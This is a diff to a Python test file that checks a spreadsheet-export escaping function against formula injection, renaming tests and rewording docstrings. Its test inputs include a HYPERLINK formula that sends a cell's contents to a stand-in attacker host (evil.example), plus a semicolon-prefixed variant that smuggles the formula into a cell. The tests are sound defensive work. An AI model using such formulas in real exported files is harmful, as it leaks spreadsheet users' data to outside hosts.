@@ -1,4 +1,4 @@
-"""Names and reasons that others have typed never become formulas in the spreadsheet of an owner."""
+"""Tests that user-entered text never becomes a formula in an exported spreadsheet."""
 
 import csv
 import io
@@ -28,8 +28,8 @@ LINK = '=HYPERLINK("https://evil.example/?"&A1)'
         f"';{LINK}",
     ],
 )
-def test_no_cell_is_a_formula_wherever_a_spreadsheet_ends_cells(text: str) -> None:
-    """Where a comma is for decimals, it is the semicolon that ends a cell, quoted or not."""
+def test_escaped_text_is_not_a_formula_with_comma_or_semicolon_delimiters(text: str) -> None:
+    """In decimal-comma locales, a spreadsheet splits cells at semicolons, even inside quotes."""
     file = io.StringIO(newline="")
     csv.writer(file).writerow(["Gin", escape_cell(text), "1"])
     with_commas = next(csv.reader(io.StringIO(file.getvalue(), newline="")))
@@ -39,10 +39,10 @@ def test_no_cell_is_a_formula_wherever_a_spreadsheet_ends_cells(text: str) -> No
 
 
 @given(st.text(alphabet="'\"=+-@;\t\r\n a\uff1d"))
-def test_what_was_escaped_is_read_as_it_was(text: str) -> None:
+def test_escaped_cell_round_trips(text: str) -> None:
     assert unescape_cell(escape_cell(text)) == text
 
 
-def test_harmless_text_is_left_alone() -> None:
+def test_harmless_text_is_not_escaped() -> None:
     for text in ("Gin", "4 cl; 2 dashes", "don't", "a+b=c", "Rock 'n' Rye"):
         assert escape_cell(text) == unescape_cell(text) == text
